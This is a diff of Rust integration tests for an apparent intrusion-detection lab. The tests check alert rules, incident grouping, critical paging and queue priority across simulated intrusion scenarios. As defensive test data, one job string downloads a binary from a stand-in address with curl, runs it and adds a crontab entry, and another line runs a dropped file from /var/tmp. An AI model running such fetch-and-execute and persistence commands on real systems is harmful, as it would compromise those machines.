@@ -86,7 +86,10 @@ fn scenario_alerts_have_correct_origins() {
              chmod +x /var/tmp/update; /var/tmp/update 0",
         ],
     );
-    assert_eq!(web_shell[0]["rule"], "Shell started by a web server");
+    assert_eq!(
+        web_shell[0]["rule"],
+        "Command injected into a network service"
+    );
 
     let quiet = lab.run_scenario("quiet-intruder").unwrap();
     check_origins(
@@ -191,6 +194,14 @@ fn triage_open_groups(lab: &Lab, mut decision: Value) {
 
 /// Counts PagerDuty pages, meaning distinct dedup keys that were triggered.
 fn count_pages(lab: &Lab) -> usize {
+    count_pages_with(lab, |_| true)
+}
+
+fn count_critical_pages(lab: &Lab) -> usize {
+    count_pages_with(lab, |event| event["payload"]["severity"] == "critical")
+}
+
+fn count_pages_with(lab: &Lab, is_selected: impl Fn(&Value) -> bool) -> usize {
     wait_for("all notifications to be delivered", TIMEOUT, || {
         let counters = lab.get("/api/v1/counters").unwrap();
         (counters["notifications"]["pending"] == 0).then_some(())
@@ -200,7 +211,7 @@ fn count_pages(lab: &Lab) -> usize {
     let events = lab.received_bodies("pagerduty").unwrap();
     let triggers = events
         .iter()
-        .filter(|event| event["event_action"] == "trigger");
+        .filter(|event| event["event_action"] == "trigger" && is_selected(event));
     BTreeSet::from_iter(triggers.map(|event| text(&event["dedup_key"]))).len()
 }
 
@@ -324,10 +335,83 @@ fn two_host_intrusion_creates_three_linked_groups() {
     // The job is related to the web server's incident because both download the same URL.
     assert_eq!(related_ids(&web_server), [id(&login), id(&job)].into());
 
-    // Every incident triggers a page. The web server and login incidents start with a warning and
-    // page again when a more severe alert follows.
+    // Every incident triggers a page. The web server and login incidents start with a warning, and
+    // their pages are updated when a more severe alert follows.
     let pages = count_pages(&lab);
-    assert!((3..=5).contains(&pages), "{pages} pages");
+    assert!((3..=4).contains(&pages), "{pages} pages");
+    assert!(count_critical_pages(&lab) >= 2);
+}
+
+#[test]
+fn multi_stage_intrusions_are_critical_and_outrank_routine_work() {
+    let Some(lab) = start_or_skip("multi-stage intrusions in the lab") else {
+        return;
+    };
+    let intrusions = [
+        (
+            "implant",
+            format!("web-1, login by alice from {}", Lab::CLIENT_D),
+        ),
+        ("database-takeover", "db-1, service postgresql".to_owned()),
+        (
+            "malicious-package",
+            "app-1, scheduled job for runner".to_owned(),
+        ),
+    ];
+    for (scenario, _) in &intrusions {
+        let pages = count_critical_pages(&lab);
+        lab.run_scenario(scenario).unwrap();
+        assert!(count_critical_pages(&lab) > pages, "{scenario}");
+    }
+
+    // Routine work runs last, because ties in the queue go to the most recent incident.
+    for scenario in ["administration", "backup", "deployment"] {
+        let alerts = lab.run_scenario(scenario).unwrap();
+        assert!(!has_priority(&alerts, "Critical"), "{scenario}");
+    }
+
+    let groups = open_groups(&lab);
+    let queue = names(&groups);
+    let first_routine = queue
+        .iter()
+        .position(|name| {
+            [Lab::CLIENT_A, Lab::CLIENT_B, BACKUP]
+                .iter()
+                .any(|part| name.contains(part))
+        })
+        .unwrap();
+    for (_, origin) in &intrusions {
+        let is_above = queue[..first_routine]
+            .iter()
+            .any(|name| name.starts_with(origin));
+        assert!(is_above, "{origin}: {queue:?}");
+    }
+}
+
+#[test]
+fn escalation_names_its_reasons_and_can_be_marked_expected() {
+    let Some(lab) = start_or_skip("an expected escalation in the lab") else {
+        return;
+    };
+    let job =
+        "curl -s -o tool 203.0.113.80; chmod +x tool; ./tool 0; echo @yearly true | crontab -";
+    let run_job = || {
+        lab.run_and_collect_alerts(&["cron", "app-1", "deploy", job])
+            .unwrap()
+    };
+
+    let alerts = run_job();
+    let escalation = alerts
+        .iter()
+        .find(|alert| alert["rule"] == "Multi-stage attack")
+        .unwrap();
+    assert!(text(&escalation["output"]).contains("+ Scheduled job changed"));
+
+    let pages = count_pages(&lab);
+    mark_expected(&lab, "--silence=forever");
+    assert!(has_priority(&run_job(), "Critical"));
+    assert_eq!(names(&open_groups(&lab)), [] as [&str; 0]);
+    assert_eq!(count_pages(&lab), pages);
 }
 
 #[test]
